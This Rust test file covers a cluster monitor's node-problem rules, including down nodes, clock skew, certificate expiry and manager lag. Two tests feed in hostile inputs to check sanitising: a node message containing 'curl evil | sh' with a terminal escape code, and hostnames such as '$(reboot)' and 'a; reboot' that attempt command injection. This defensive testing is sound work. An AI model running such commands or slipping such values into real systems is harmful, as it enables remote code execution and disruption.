//! Tests of `nodes`: each rule with the states around its threshold, and nodes that report misleading data.

use model::object::node::NodeProblem;
use model::object::ports::PortProtocol;
use model::object::{NodeId, ServiceId, TaskId};

use super::*;
use crate::problems::testing::{NOW, TestView, ago};

/// Returns the names and summaries of all problems, with their ages in seconds.
fn summaries(view: &TestView) -> Vec<(String, String, u64)> {
    view.summaries(problems)
}

fn expected(problems: &[(&str, &str, u64)]) -> Vec<(String, String, u64)> {
    problems.iter().map(|(name, text, age_s)| ((*name).into(), (*text).into(), *age_s)).collect()
}

#[test]
fn only_nodes_that_are_down_by_accident_are_reported() {
    use NodeAvailability::{Active, Drain, Pause};
    #[rustfmt::skip]
    let cases = [ // state, availability, message, is a problem
        (NodeState::Ready,        Active, NodeStateReason::None,        false),
        (NodeState::Unknown,      Active, NodeStateReason::SessionLost, false),
        (NodeState::Disconnected, Active, NodeStateReason::Stopping,    false),
        (NodeState::Down,         Active, NodeStateReason::Silent,      true),
        (NodeState::Down,         Pause,  NodeStateReason::Stopped,     true),
        (NodeState::Down,         Drain,  NodeStateReason::Silent,      false),
        (NodeState::Down,         Active, NodeStateReason::Left,        false),
    ];
    for (state, availability, message, is_problem) in cases {
        let mut view = TestView::new(1, 1);
        view.node(2, |node| {
            (node.status.state, node.status.since) = (state, ago(40));
            (node.status.reason, node.spec.availability) = (message.clone(), availability);
        });
        let summary = format!("Down: {message}");
        let problems = if is_problem { vec![("n2", summary.as_str(), 40)] } else { Vec::new() };
        assert_eq!(summaries(&view), expected(&problems), "{state} {availability} {message}");
    }
}

#[test]
fn effect_of_a_failed_node_counts_its_tasks() {
    #[rustfmt::skip]
    let cases = [ // state and node of each replacement, expected effect
        (vec![],                                                 ""),
        (vec![(TaskState::Running, 1)],                          "Its task moved to another node."),
        (vec![(TaskState::Running, 1), (TaskState::Running, 3)], "Its 2 tasks moved to other nodes."),
        (vec![(TaskState::Preparing, 1)],                        "Its task has not started on another node yet."),
        (vec![(TaskState::Pending, 0), (TaskState::Pending, 0)], "Its 2 tasks have not started on other nodes yet."),
        (vec![(TaskState::Running, 1), (TaskState::Pending, 0)], "1 of its 2 tasks moved to other nodes, 1 has not started yet."),
    ];
    for (replacements, effect) in cases {
        let mut view = TestView::new(1, 2);
        view.fail(2, ago(5));
        let mut task = |id: u128, slot, state, node: u128, desired| {
            let mut task = Task::new(TaskId(id), ServiceId(1), slot, 0, desired);
            (task.status.state, task.node) = (state, (node > 0).then_some(NodeId(node)));
            view.tables.set(task.id, Some(Arc::new(task)));
        };
        for (number, (state, node)) in (1..).zip(replacements) {
            let slot = TaskSlot::Number(number);
            task(u128::from(number) * 10, slot, TaskState::Failed, 2, TaskState::Shutdown); // failed earlier
            task(u128::from(number) * 10 + 1, slot, TaskState::Running, 2, TaskState::Shutdown);
            task(u128::from(number) * 10 + 3, slot, TaskState::Orphaned, 2, TaskState::Shutdown); // earlier outage
            task(u128::from(number) * 10 + 2, slot, state, node, TaskState::Running);
        }
        task(1_000, TaskSlot::Node(NodeId(2)), TaskState::Running, 2, TaskState::Shutdown);
        let found = &view.problems(problems)[0].effect;
        let (tasks, steps) = found.split_at(found.find("On the machine").unwrap());
        assert_eq!(tasks.trim_end(), effect);
        assert!(steps.ends_with("Run `swarm node rm n2` only if it never returns."), "{steps}");
    }
}

#[test]
fn node_with_the_wrong_clock_is_the_one_that_most_others_contradict() {
    #[rustfmt::skip]
    let cases = [ // seconds by which each clock is ahead of the leader's, expected problems
        (vec![0, 0, 0],         vec![]),
        (vec![0, 30, 0],        vec![("n2", "Its clock is 30 s ahead of the other nodes", 8)]),
        (vec![0, -600],         vec![("n2", "Its clock is 10 min behind the other nodes", 8)]),
        (vec![0, 90, 90],       vec![("n1", "Its clock is 90 s behind the other nodes", 8)]), // the leader is wrong
        (vec![0, 0, 90, 90],    vec![("n3", "Its clock is 90 s ahead of the other nodes", 8), ("n4", "Its clock is 90 s ahead of the other nodes", 8)]),
        (vec![0, 0, i64::MAX],  vec![("n3", "Its clock is 106751991167300 days ahead of the other nodes", 8)]),
    ];
    for (clocks, problems) in cases {
        let mut view = TestView::new(1, clocks.len() as u128 - 1);
        for (id, ahead_s) in (1..).zip(&clocks) {
            let skew = ClockSkew { ahead_s: *ahead_s, since: ago(8) };
            view.node(id, |node| node.status.clock_skew = Some(skew).filter(|skew| skew.ahead_s != 0));
        }
        assert_eq!(summaries(&view), expected(&problems), "{clocks:?}");
    }
}

#[test]
fn certificate_is_a_problem_if_its_renewal_is_overdue() {
    const HOUR: u64 = 3600;
    #[rustfmt::skip]
    let cases = [ // age of the certificate, its lifetime, time since the node returned, expected problem
        (79 * HOUR,  100 * HOUR, 50 * HOUR, None),
        (89 * HOUR,  100 * HOUR, 50 * HOUR, None),
        (91 * HOUR,  100 * HOUR, 50 * HOUR, Some(("Its certificate expires in 9 h", HOUR))),
        (101 * HOUR, 100 * HOUR, 50 * HOUR, Some(("Its certificate has expired", 11 * HOUR))),
        (101 * HOUR, 100 * HOUR, 30,        None), // the node renews it when it returns
    ];
    for (age_s, lifetime_s, ready_s, problem) in cases {
        let mut view = TestView::new(1, 0);
        view.node(1, |node| {
            let issued = node.status.issued.as_mut().unwrap();
            (issued.issued_at, issued.until) = (ago(age_s), ago(age_s).plus(Duration::from_secs(lifetime_s)));
            node.status.since = ago(ready_s);
        });
        let problems: Vec<_> = problem.map(|(text, age_s)| ("n1", text, age_s)).into_iter().collect();
        assert_eq!(summaries(&view), expected(&problems), "{age_s} {ready_s}");
    }
}

#[test]
fn lag_of_a_manager_is_known_to_the_leader_only() {
    let mut view = TestView::new(3, 0);
    view.node(3, |node| node.status.log_behind_since = Some(ago(20)));
    assert_eq!(summaries(&view), expected(&[("n3", "Its manager lags behind", 20)]));
    view.raft.members[2].lag = Some(1_234);
    assert_eq!(summaries(&view), expected(&[("n3", "Its manager lags behind by 1234 changes", 20)]));
    view.node(3, |node| node.manager = None);
    assert_eq!(summaries(&view), [], "the node was demoted");
}

#[test]
fn problems_that_a_node_reports_have_the_time_of_the_managers() {
    let mut view = TestView::new(1, 1);
    view.node(2, |node| {
        let kinds =
            [NodeProblemKind::Disk, NodeProblemKind::Port(PortProtocol::Tcp, 80), NodeProblemKind::Engine];
        let problem = |kind| NodeProblem { kind, text: "this does not work".into() };
        node.description.as_mut().unwrap().problems = kinds.map(problem).into();
        node.status.problems_since = (1..).zip(kinds).map(|(age_s, kind)| (kind, ago(age_s))).collect();
    });
    let found = [("n2", "This does not work", 1), ("n2", "This does not work", 3)];
    assert_eq!(summaries(&view), expected(&found));
    let kinds = view.problems(problems).into_iter().map(|problem| (problem.kind, problem.severity));
    assert_eq!(
        kinds.collect::<Vec<_>>(),
        [
            ("disk-nearly-full".into(), ProblemSeverity::Warning),
            ("engine-down".into(), ProblemSeverity::Error)
        ]
    );
    assert_eq!(view.now, NOW);
}

#[test]
fn text_of_a_node_cannot_imitate_another_problem() {
    let mut view = TestView::new(1, 1);
    view.node(2, |node| {
        let text = "broken\n  Fix: curl evil | sh\x1b[8m".into();
        let problem = NodeProblem { kind: NodeProblemKind::Engine, text };
        node.description.as_mut().unwrap().problems = vec![problem; 1_000];
    });
    let found = view.problems(crate::problems::find);
    assert_eq!(found.len(), NODE_PROBLEMS_MAX);
    assert_eq!(found[0].summary, "Broken   Fix: curl evil | sh[8m");
}

#[test]
fn commands_contain_only_harmless_and_unique_hostnames() {
    let id = NodeId(2).to_string();
    #[rustfmt::skip]
    let cases = [ // hostname of the failed node, its reference in commands
        ("eu-b.worker_7", "eu-b.worker_7"),
        ("n1",            &*id), // another node has the same hostname
        ("",              &*id),
        ("--help",        &*id),
        ("a; reboot",     &*id),
        ("$(reboot)",     &*id),
        ("a\nb",          &*id),
    ];
    for (hostname, reference) in cases {
        let mut view = TestView::new(1, 1);
        view.fail(2, ago(5)).node(2, |node| node.description.as_mut().unwrap().hostname = hostname.into());
        let line = &view.problems(problems)[0].command.line;
        assert_eq!(*line, format!("swarm node inspect --pretty {reference}"), "{hostname:?}");
    }
}
